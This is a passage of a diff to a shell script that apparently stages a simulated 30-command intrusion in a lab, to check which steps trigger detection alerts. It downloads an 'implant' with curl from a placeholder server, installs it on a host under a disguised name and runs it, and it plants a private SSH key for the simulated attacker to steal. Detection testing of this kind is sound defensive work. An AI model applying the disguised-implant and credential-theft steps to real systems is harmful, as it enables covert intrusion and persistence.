@@ -1,21 +1,21 @@
-# An intrusion of 30 commands, of which few raise an alert. Somebody logs in to app-1 from the client C
-# with the key of the pipeline, looks around, steals a key, uploads data, and leaves an implant that
-# runs for ten minutes. From the client D, the same file is run on db-1 under another name, where
-# nothing alerts. The file is a copy of `sleep`, with some bytes added so that it has a hash of its own.
+# A 30-command intrusion in which only a few commands alert. An attacker logs in to app-1 from
+# client C with the pipeline's key, explores the host, steals a key, exfiltrates data, and leaves an
+# implant that runs for ten minutes. Client D runs the same binary on db-1 under a different name,
+# without triggering an alert. The implant is a copy of `sleep`, padded to give it a unique hash.
 
-client=${intruder_client:-C} user=${intruder_user:-deploy}
+client=${attacker_client:-C} user=${attacker_user:-deploy}
 
 implant=$(mktemp)
 {
   outside curl --silent --show-error --fail "http://$download_server/update"
   echo implant
 } >"$implant"
-install -m 755 "$implant" "$(root_of db-1)/usr/local/bin/report-helper"
+install -m 755 "$implant" "$(host_root db-1)/usr/local/bin/report-helper"
 rm "$implant"
 login D alice@db-1 'report-helper 1; true'
 
-# The owner of the account has a key of its own.
-install -m 600 -o "$(on app-1 id -u "$user")" "$lab/keys/web" "$(root_of app-1)/home/$user/.ssh/id_ed25519"
+# Give the account a private key for the attacker to steal.
+install -m 600 -o "$(on app-1 id -u "$user")" "$lab/keys/web" "$(host_root app-1)/home/$user/.ssh/id_ed25519"
 
 login "$client" "$user@app-1" bash <<COMMANDS
 id
